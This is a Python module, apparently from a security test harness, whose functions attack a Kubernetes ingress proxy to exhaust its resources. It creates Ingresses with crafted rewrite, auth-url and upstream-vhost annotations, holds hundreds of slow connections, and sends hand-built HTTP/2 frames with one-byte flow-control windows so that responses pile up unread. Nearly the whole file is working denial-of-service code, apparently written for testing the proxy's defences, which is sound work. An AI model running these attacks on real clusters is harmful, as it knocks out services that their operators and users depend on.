"""Attacks with requests to the proxy for Ingresses. Of the three nodes, the first that binds port 80 gets them."""

import socket
import struct
import threading
import time

from attacker import MERGE_PATCH
from cluster import run, until
from network import INGRESSES, SERVICES, SLICES, backend, ingress

# Endpoints may not have a loopback address.
BACKEND_ADDRESS = "10.9.9.9"
# Nearly the limit for one address, on a machine of this size.
CONNECTIONS = 750
HEADERS_FRAME, SETTINGS_FRAME = 1, 4


def serve_backend(attacker, answer):
    """Starts the Service `web`. It answers each request with `answer`, or never if that is empty."""
    run("ip", "address", "replace", BACKEND_ADDRESS, "dev", "lo")
    server = socket.create_server((BACKEND_ADDRESS, 0), backlog=4_000)

    def serve(connection):
        try:
            while connection.recv(1 << 16):
                connection.sendall(answer)
        except OSError:
            pass  # the proxy has closed the connection

    def accept():
        while True:
            threading.Thread(target=serve, args=(server.accept()[0],), daemon=True).start()

    threading.Thread(target=accept, daemon=True).start()
    attacker.must("POST", SERVICES, {"metadata": {"name": "web"}, "spec": {"ports": [{"port": 1}]}})
    attacker.must("POST", SLICES, {"metadata": {"name": "web", "labels": {"kubernetes.io/service-name": "web"}}, "addressType": "IPv4",
                                   "ports": [{"port": server.getsockname()[1]}], "endpoints": [{"addresses": [BACKEND_ADDRESS]}]})


def add_rule(attacker, host, path="/", **annotations):
    """Creates an Ingress, and waits until the proxy has its rule."""
    for name, pattern, given in [(host, path, annotations), (f"{host}-ready", "/", {"force_ssl_redirect": "true"})]:
        paths = [{"path": pattern, "pathType": "ImplementationSpecific", "backend": backend()}]
        given = {key.replace("_", "-"): value for key, value in given.items()}
        attacker.must("POST", INGRESSES, ingress(name, {"rules": [{"host": name, "http": {"paths": paths}}]}, given))
    until("the proxy has the rule", lambda: b" 308 " in send_request(f"{host}-ready").recv(100))


def send_request(host, path="/"):
    connection = socket.create_connection(("127.0.0.1", 80))
    connection.sendall(f"GET {path} HTTP/1.1\r\nHost: {host}\r\n\r\n".encode())
    return connection


def hold_requests(host, path, count=CONNECTIONS):
    connections = [send_request(host, path) for _ in range(count)]
    time.sleep(10)
    return connections


def rewrite_that_repeats_the_path(attacker):
    serve_backend(attacker, b"")
    # The proxy keeps the rewritten path while the authentication server is silent.
    add_rule(attacker, "a", "/(.*)", rewrite_target="$1" * 512, auth_url="http://web.default.svc:1/")
    hold_requests("a", "/" + "a" * 8_000)


def auth_url_that_leads_to_a_rewrite(attacker):
    serve_backend(attacker, b"")
    add_rule(attacker, "auth", "/(.*)", rewrite_target="$1" * 512)
    add_rule(attacker, "a", auth_url="http://auth/" + "$request_uri" * 80)
    hold_requests("a", "/" + "a" * 8_000, count=4)


def old_tables_of_waiting_requests(attacker):
    """The rules nearly fill their limit. Each of many requests arrives after another change, and waits for its backend."""
    serve_backend(attacker, b"")
    paths = [{"path": f"/{number}", "pathType": "Exact", "backend": backend()} for number in range(1_000)]
    for number in range(30):
        attacker.must("POST", INGRESSES, ingress(f"i{number}", {"rules": [{"host": f"h{number}", "http": {"paths": paths}}]}, {"upstream-vhost": "a" * 1_024}))
    add_rule(attacker, "a")
    waiting = []
    for number in range(40):
        waiting.append(send_request("a"))
        attacker.ask("PATCH", f"{INGRESSES}/a", ingress("a", {}, {"proxy-read-timeout": str(100 + number)}), MERGE_PATCH)
        time.sleep(1)


def frame(kind, flags, stream, payload):
    return struct.pack(">I", len(payload))[1:] + struct.pack(">BBI", kind, flags, stream) + payload


def pile_up_http2_responses(attacker, answer):
    """Sends 128 requests on each of many connections that have a flow-control window of one byte, and reads nothing."""
    serve_backend(attacker, answer)
    add_rule(attacker, "a")
    window_of_one_byte, get_from_host_a = struct.pack(">HI", 4, 1), b"\x82\x86\x84\x01\x01a"
    requests = b"".join(frame(HEADERS_FRAME, 5, 2 * number + 1, get_from_host_a) for number in range(128))
    connections = []
    for _ in range(600):
        connections.append(connection := socket.socket())
        connection.setsockopt(socket.SOL_SOCKET, socket.SO_RCVBUF, 1_024)
        connection.setsockopt(socket.IPPROTO_TCP, socket.TCP_MAXSEG, 128)
        connection.connect(("127.0.0.1", 80))
        connection.sendall(b"PRI * HTTP/2.0\r\n\r\nSM\r\n\r\n" + frame(SETTINGS_FRAME, 0, 0, window_of_one_byte) + requests)
        time.sleep(0.06)


def unread_http2_bodies(attacker):
    pile_up_http2_responses(attacker, b"HTTP/1.1 200 OK\r\nContent-Length: 50000\r\n\r\n" + b"a" * 50_000)


def unread_http2_headers(attacker):
    pile_up_http2_responses(attacker, b"HTTP/1.1 204 No Content\r\nX: " + b"~" * 50_000 + b"\r\n\r\n")
